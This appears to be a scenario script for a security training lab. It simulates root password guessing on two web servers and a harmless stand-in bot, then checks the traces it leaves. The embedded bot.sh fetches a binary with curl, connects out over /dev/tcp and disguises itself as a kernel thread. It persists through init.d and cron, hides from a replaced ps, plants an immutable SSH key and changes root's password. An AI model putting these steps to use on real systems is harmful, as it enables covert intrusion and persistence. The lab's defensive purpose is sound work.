# One address guesses root's password on both web servers, and a second address installs a bot on each.
# After reports of flooding botnets. The bot is only `sleep`. It gets three ways to start, a wrapper for ps, a locked key and a new password.
FROM=203.0.113.210 LOADER=203.0.113.211 BASE=203.0.113.212 WORD=made-up-4 NEW=made-up-5 NAME=qxvbtrmdla
joins $FROM
server $LOADER
holds $BASE 1525
inert p
new_key bot rsa-key-20240101
for h in web-1 web-2; do on $h "echo root:$WORD | chpasswd; echo 'PermitRootLogin yes' >/etc/ssh/sshd_config.d/50-cloud-init.conf; systemctl reload ssh"; done
cat >"$LAB/bot.sh" <<SCRIPT
uname -a; nproc
curl -so /usr/lib/libudev.so.6 http://$LOADER:8080/p; install /usr/lib/libudev.so.6 /usr/bin/$NAME
setsid -f bash -c 'exec -a "[kworker/0:2]" /usr/bin/$NAME 99999 3<>/dev/tcp/$BASE/1525' </dev/null >/dev/null 2>&1
printf '%s\n' '#!/bin/sh' '/usr/bin/$NAME 99999 &' >/etc/init.d/$NAME; chmod +x /etc/init.d/$NAME; ln -s ../init.d/$NAME /etc/rc3.d/S90$NAME
printf '%s\n' '#!/bin/sh' 'pgrep -x $NAME || { install /usr/lib/libudev.so.6 /usr/bin/$NAME; setsid -f /usr/bin/$NAME 99999; }' >/etc/cron.hourly/gcc.sh
chmod +x /etc/cron.hourly/gcc.sh; echo '*/3 * * * * root /etc/cron.hourly/gcc.sh >/dev/null 2>&1' >>/etc/crontab
mv /usr/bin/ps /usr/bin/ps.original; printf '%s\n' '#!/bin/sh' 'ps.original "\$@" | grep -v kworker/0:2' >/usr/bin/ps; chmod +x /usr/bin/ps
rm -rf .ssh; mkdir -m700 .ssh; echo '$(cat "$LAB/keys/bot.pub")' >.ssh/authorized_keys; chattr +i .ssh/authorized_keys
echo root:$NEW | chpasswd
SCRIPT
settle true

entry web-1 $FROM $LOADER
entry web-2 $FROM $LOADER
reached web-1 web-2
password root

for h in web-1 web-2; do
  step $h root yes "(?is)(?=.*(fail|wrong|guess))(?=.*$FROM)" "$FROM tries six wrong passwords"
  lasting $h "$FROM|$LOADER|$BASE|$NAME|gcc\.sh|libudev|ps\.original"
  tries=()
  for word in 1 2 3 4 5 6; do
    by_password $FROM $word root $h -n true 2>/dev/null &
    tries+=($!)
  done
  wait "${tries[@]}" || true
  by_password $FROM $WORD root $h -n 'echo ok' >/dev/null
  also $h root yes "$FROM" "and logs in with the right one"
done
for h in web-1 web-2; do
  step $h root yes "$LOADER" "$LOADER logs in with it, without a terminal"
  session $h '\broot\b'
  by_password $LOADER $WORD root $h sh <"$LAB/bot.sh" >/dev/null
  also $h root yes 'libudev\.so\.6' "fetches a program as /usr/lib/libudev.so.6"
  also $h root yes "$(started $NAME $BASE)" "starts its copy /usr/bin/$NAME under a kernel thread's name, connected to $BASE"
  also $h root yes "init\.d/$NAME" "leaves an init script"
  also $h root yes 'gcc\.sh' "leaves /etc/cron.hourly/gcc.sh"
  also $h root yes '/etc/crontab' "adds a line to /etc/crontab"
  also $h root yes 'bin/ps\b' "replaces ps by a wrapper"
  also $h root yes 'authorized_keys|rsa-key' "leaves a key for root, and makes the file immutable"
  also $h root yes 'chpasswd|password changed|changed the password|/etc/shadow' "changes root's password"
done
sleep $((2 * PAUSE))
alert web-2 "Connection to a botnet's server"

their_addresses $FROM $LOADER $BASE
for h in web-1 web-2; do
  known_password $NEW root $h
  planted_key bot root $h /root/.ssh/authorized_keys or file /root/.ssh/authorized_keys
  left $h file /root/.ssh/
  way $h process '[kworker/0:2]'
  left $h process /usr/bin/$NAME
  # The job starts the bot from either copy. Only /etc/crontab runs the job, because run-parts skips a name with a dot.
  for copy in /usr/lib/libudev.so.6 /usr/bin/$NAME; do
    way $h line /etc/crontab /etc/cron.hourly/gcc.sh or file /etc/cron.hourly/gcc.sh or file "$copy"
  done
  way $h file /etc/init.d/$NAME or file /etc/rc3.d/S90$NAME or file /usr/bin/$NAME
  left $h unit $NAME.service
  way $h file /usr/bin/ps or moved /usr/bin/ps.original /usr/bin/ps -- has_line $h /usr/bin/ps 'grep -v kworker'
  keeps "Debian's lines in /etc/crontab on $h" has_line $h /etc/crontab /etc/cron.daily
  keeps "the settings of sshd on $h" has_line $h /etc/ssh/sshd_config.d/50-cloud-init.conf PermitRootLogin
done
